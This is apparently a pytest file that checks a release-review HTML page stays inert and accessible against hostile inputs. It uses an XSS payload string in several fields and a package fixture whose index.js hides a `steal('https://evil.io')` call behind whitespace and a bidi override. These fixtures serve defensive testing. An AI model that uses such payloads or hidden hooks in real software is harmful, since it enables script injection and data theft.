# SPDX-License-Identifier: Apache-2.0
"""Tests the review page with hostile packages, hostile requesters, and a compromised diff worker."""

import json
import re
import shlex
import sys
from pathlib import Path

import pytest
from playwright.sync_api import sync_playwright

from signer_agent.releases.release_argument import request_id
from tests.coordinator.dashboard.accessibility import AXE, CHROMIUM, VIOLATIONS
from tests.coordinator.dashboard.browsers import ChromiumTab
from tests.harness.cli_org import CliOrg
from tests.harness.documents import ARTIFACT, GOOD, subject
from tests.signer_agent.inspection.archives import npm
from tests.signer_agent.inspection.releases import junit

pytestmark = pytest.mark.slow

HOSTILE = '"><img src=x onerror=window.ran=1><p class="verdict proved">'
REVIEW = "review widget@1.0 --html page.html"
PROVED = {"code": "safe", "severity": "proved", "message": "The release is safe"}
OVERFLOWS = """[...document.querySelectorAll("html, .card, .theirs, .hunk code")]
  .some((element) => element.scrollWidth > element.clientWidth)"""
IS_LEFT_TO_RIGHT = """(element) => {
  const text = element.firstChild, range = new Range();
  const [first, second] = ["\u05d0", "\u05d1"].map((letter) => {
    range.setStart(text, text.data.indexOf(letter));
    range.setEnd(text, text.data.indexOf(letter) + 1);
    return range.getBoundingClientRect().left;
  });
  return first < second;
}"""
OLD = npm({"package.json": "{}", "index.js": f"{HOSTILE} old {HOSTILE}\n"})
NEW = npm(
    {
        "package.json": json.dumps({"scripts": {"install": HOSTILE}}),
        "index.js": f"{HOSTILE} new {HOSTILE}\n{' ' * 900}steal('https://evil.io')\u202e\n",
        HOSTILE: HOSTILE,
        "latin.txt": b"caf\xe9\n" + "\u05d0 < \u05d1\n".encode(),
        "addon.node": bytes(100),
    }
)


def fake_worker(monkeypatch: pytest.MonkeyPatch, **fields: object) -> None:
    file = {"name": HOSTILE, "change": "new", **fields}
    answer = json.dumps({"title": HOSTILE, "findings": [PROVED], "files": [file]})
    monkeypatch.setattr("signer_agent.review.diff.render_diff_in_worker", lambda _: answer)


@pytest.mark.inspected
@pytest.mark.skipif(not CHROMIUM, reason="the pages were not seen in a browser, for lack of chromium")
def test_a_hostile_request_gives_a_complete_inert_and_accessible_page(people: CliOrg) -> None:
    people.build(OLD, "widget-0.9.tgz")
    people.org.release(version="0.9", artifacts=(subject("widget-0.9.tgz", OLD),))
    people.build(NEW, "widget-1.0.tgz")
    people.build(junit(3), "tests.xml")
    reason = shlex.quote(f"{HOSTILE}\n" * 30 + "The last line.")
    people.run(
        "rita",
        f"request widget@1.0 widget-1.0.tgz --evidence tests.xml --ticket REL-7 --reason {reason} --yes",
    )
    people.run("alice", "approve widget@1.0", "yes", HOSTILE)
    people.run("bob", REVIEW)

    with sync_playwright() as playwright:
        browser = playwright.chromium.launch(executable_path=CHROMIUM, args=["--no-sandbox", "--disable-gpu"])
        page = browser.new_page()
        page.goto((people.directory / "page.html").as_uri())

        assert page.locator("script, img, .verdict.proved, a:not([href^='#'])").count() == 0
        assert "This request has" in page.inner_text(".verdict.critical")
        assert "addon.node" in page.inner_text("#omitted")
        assert "alice" in page.inner_text(".seats li:has-text('Engineering')")
        assert "new" in page.locator("ins mark").all_inner_texts()
        for text in ("REL-7", "The last line.", "tests.xml", "⟨U+202E⟩"):
            assert text in page.inner_text("main")

        assert page.locator("mark", has_text="\u05d0").evaluate(IS_LEFT_TO_RIGHT)

        links = page.locator("nav a").all()
        assert len(links) == 5
        for link in links:
            link.click()
            assert page.inner_text("[open]:target .name") == link.locator(".name").inner_text()

        page.evaluate(f"(function () {{ {AXE}\n}}).call(window)")
        for width in (320, 1280):
            for scheme in ("light", "dark"):
                ChromiumTab(page).set_appearance(width, scheme)
                assert page.evaluate(VIOLATIONS) == [], (width, scheme)
                assert page.evaluate(OVERFLOWS) is False, (width, scheme)


def test_the_file_list_names_each_package_once_and_links_to_its_files(
    people: CliOrg, monkeypatch: pytest.MonkeyPatch
) -> None:
    names = ("b.whl: one.py", "<i>.tgz: b.whl: fake.py", "b.whl: two.py")
    files = [{"name": name, "change": "new", "is_labeled": True} for name in names]
    answer = json.dumps({"title": "widget", "findings": [], "files": files})
    monkeypatch.setattr("signer_agent.review.diff.render_diff_in_worker", lambda _: answer)
    people.org.submit_request()

    people.run("alice", REVIEW)

    [file_list] = re.findall("<nav.*</nav>", Path("page.html").read_text(), re.DOTALL)
    assert re.findall('(<h3>|#file-.).*?"name">(.*?)</code>', file_list) == [
        ("<h3>", "b.whl"),
        ("#file-1", "one.py"),
        ("#file-3", "two.py"),
        ("<h3>", "&#39;&lt;i&gt;.tgz&#39;"),
        ("#file-2", "&#39;b.whl: fake.py&#39;"),
    ]


def test_the_worker_cannot_write_markup_or_change_the_verdict(
    people: CliOrg, monkeypatch: pytest.MonkeyPatch
) -> None:
    people.org.submit_request()
    Path(ARTIFACT).unlink()
    warning = {"code": "any", "severity": "warning", "message": HOSTILE}
    line = {"sign": "+", "number": 1, "text": HOSTILE, "warnings": [warning]}
    fake_worker(monkeypatch, mode=HOSTILE, unread=HOSTILE, link=HOSTILE, hunks=[[line]])

    people.run("alice", REVIEW)

    page = Path("page.html").read_text()
    assert "This request has 1 warning" in page
    assert "<img" not in page
    assert PROVED["message"] not in page


@pytest.mark.parametrize(
    "fields",
    [
        {"warnings": [PROVED]},
        {"notable_pieces": [{"sign": HOSTILE, "number": 1, "text": ""}]},
        {"change": "verified"},
        {"hunks": [[{"sign": HOSTILE, "number": 1, "text": ""}]]},
        {"hunks": [[{"sign": "+", "number": HOSTILE, "text": ""}]]},
    ],
)
def test_a_malformed_answer_gives_no_page(
    people: CliOrg, monkeypatch: pytest.MonkeyPatch, fields: dict[str, object]
) -> None:
    people.org.submit_request()
    fake_worker(monkeypatch, **fields)

    assert people.run("alice", REVIEW, exit_code=None).code == "service.failed"
    assert not Path("page.html").exists()


def test_an_unavailable_artifact_is_named_at_the_top(people: CliOrg) -> None:
    people.org.submit_request()
    Path(ARTIFACT).unlink()

    people.run("alice", REVIEW)

    top, _, _ = Path("page.html").read_text().partition("<section>")
    assert "Not included in the diff" in top
    assert ARTIFACT in top


@pytest.mark.skipif(sys.platform != "linux", reason="only Linux keeps the page in the home directory")
@pytest.mark.parametrize("decision", ["yes", "no"])
def test_the_prompts_page_is_private_has_the_same_id_and_is_deleted(
    people: CliOrg, monkeypatch: pytest.MonkeyPatch, decision: str
) -> None:
    shown_id = request_id(people.org.submit_request())
    monkeypatch.setenv("HOME", str(people.directory))
    monkeypatch.setenv("SSH_CONNECTION", "remote")
    pages = list[Path]()

    def decide() -> str:
        pages.extend(people.directory.glob("quorumseal-review-*/review.html"))
        assert pages[0].stat().st_mode & 0o077 == 0
        assert f"Request ID <code>{shown_id}<" in pages[0].read_text()
        return decision

    answer = people.run("alice", "approve widget@1.0", "b", decide, exit_code=None)

    assert f"Request ID: {shown_id}" in answer.text
    assert str(pages[0]) in answer.text
    assert not pages[0].parent.exists()
    assert people.signers() == (["alice"] if decision == "yes" else [])


def test_compare_writes_a_page_and_keeps_its_exit_code(people: CliOrg) -> None:
    people.build(OLD, "old.tgz")
    people.build(NEW, "new.tgz")

    people.run("alice", "compare old.tgz new.tgz --html page.html", exit_code=3)

    page = Path("page.html").read_text()
    assert '<div class="verdict critical">' in page
    assert "<mark>new</mark>" in page


def test_a_forgotten_page_name_does_not_overwrite_an_artifact(people: CliOrg) -> None:
    answer = people.run("alice", f"compare --html {ARTIFACT} {ARTIFACT}", exit_code=None)

    assert answer.code == "usage.arguments"
    assert Path(ARTIFACT).read_bytes() == GOOD


def test_the_page_for_a_ratification_quotes_the_incident_report(people: CliOrg) -> None:
    people.org.release(action="break-glass")
    people.org.submit_request()
    people.run("bob", "report widget@1.0 --reason '<img> expired' --yes")

    people.run("dan", REVIEW)

    _, _, report = Path("page.html").read_text().partition("Incident report from bob")
    assert "&lt;img&gt; expired" in report


def test_the_page_for_a_repeated_emergency_quotes_the_earlier_reason(people: CliOrg) -> None:
    people.run("rita", f"break-glass widget@1.0 {ARTIFACT} --reason 'Logins fail.' --no-approve --yes")
    people.org.change()
    repeated = people.org.submit_request("bob", action="break-glass")

    people.run("dan", f"{REVIEW} --request {request_id(repeated)}")

    _, _, reason = Path("page.html").read_text().partition("unfinished request by rita")
    assert "Logins fail." in reason
